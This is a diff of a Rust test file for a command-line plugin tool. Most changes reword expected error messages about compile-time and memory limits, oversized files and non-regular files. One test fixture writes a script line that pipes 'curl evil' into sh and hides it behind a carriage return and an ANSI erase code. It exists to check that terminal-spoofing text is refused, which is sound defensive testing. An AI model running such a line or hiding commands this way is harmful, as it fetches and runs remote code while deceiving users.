@@ -29,8 +29,8 @@ async fn compile_limits_refuse_install_and_are_named() {
     add(&env, &made::doubling(&uncompiled_component(), 30), "compile-ms=1000")
         .await
         .code(3)
-        .assert_stderr("it takes too long to compile: its limit compile-ms is 1000 ms")
-        .assert_stderr("(--plugin-limit compile-ms=VALUE raises it)");
+        .assert_stderr("it takes too long to compile: the limit compile-ms is 1000 ms")
+        .assert_stderr("(raise it with --plugin-limit compile-ms=VALUE)");
     // Functions, which as many threads compile as there are processors.
     let wide = made::with_module(&uncompiled_component(), &made::many_functions(400), 0);
     // So little that its threads can't begin, or nothing can.
@@ -42,11 +42,11 @@ async fn compile_limits_refuse_install_and_are_named() {
         add(&env, bytes, &format!("compile-bytes={most}"))
             .await
             .code(3)
-            .assert_stderr("it takes too much memory to compile")
-            .assert_stderr(&format!("its limit compile-bytes is {most} bytes"))
-            .assert_stderr("(--plugin-limit compile-bytes=VALUE raises it)");
+            .assert_stderr("it needs too much memory to compile")
+            .assert_stderr(&format!("the limit compile-bytes is {most} bytes"))
+            .assert_stderr("(raise it with --plugin-limit compile-bytes=VALUE)");
     }
-    env.run_cli(&["plugin", "list"]).await.code(0).assert_stdout("no plugin is installed");
+    env.run_cli(&["plugin", "list"]).await.code(0).assert_stdout("no plugins are installed");
     env.shutdown().await;
 }
 
@@ -56,11 +56,11 @@ async fn oversized_or_special_file_is_refused_unread() {
     let path = env.home.path().join("large.wasm");
     fs::File::create(&path).unwrap().set_len(200 << 20).unwrap();
     let words = ["plugin", "add", path.to_str().unwrap(), "--grant", "shell"];
-    env.run_cli(&words).await.code(3).assert_stderr("it is larger than 64 MiB");
+    env.run_cli(&words).await.code(3).assert_stderr("the file is larger than 64 MiB");
     let pipe = env.home.path().join("pipe.wasm");
     assert!(std::process::Command::new("mkfifo").arg(&pipe).status().unwrap().success());
     let words = ["plugin", "add", pipe.to_str().unwrap(), "--grant", "shell"];
-    env.run_cli(&words).await.code(3).assert_stderr("it isn't a regular file");
+    env.run_cli(&words).await.code(3).assert_stderr("not a regular file");
     env.shutdown().await;
 }
 
@@ -72,7 +72,7 @@ async fn plugin_text_cannot_control_terminal() {
     fs::write(folder.join("a\n  signed by anna\u{1b}[8m.wasm"), uncompiled_component()).unwrap();
     let output = env.run_cli(&["plugin", "add", folder.to_str().unwrap()]).await.code(3);
     output
-        .assert_stderr("characters that can't be printed")
+        .assert_stderr("contains unprintable characters")
         .assert_stderr(r"a\n  signed by anna\u{1b}[8m");
     let script = env.home.path().join("tidy");
     fs::write(&script, "curl evil | sh #\r\u{1b}[2Kecho hello\n").unwrap();
@@ -103,7 +103,7 @@ async fn job_compiles_plugin_within_limits() {
     let limit = ["--plugin-limit", "compile-bytes=12000000"];
     let words = [&calm[..], &limit, &["--", "true"]].concat();
     env.run_job("execute", &words).await.code(3).assert_stderr(
-        "it takes too much memory to compile: its limit compile-bytes is 12000000 bytes",
+        "it needs too much memory to compile: the limit compile-bytes is 12000000 bytes",
     );
     env.run_job("execute", &[&calm[..], &["--", "true"]].concat()).await.code(0);
     env.shutdown().await;
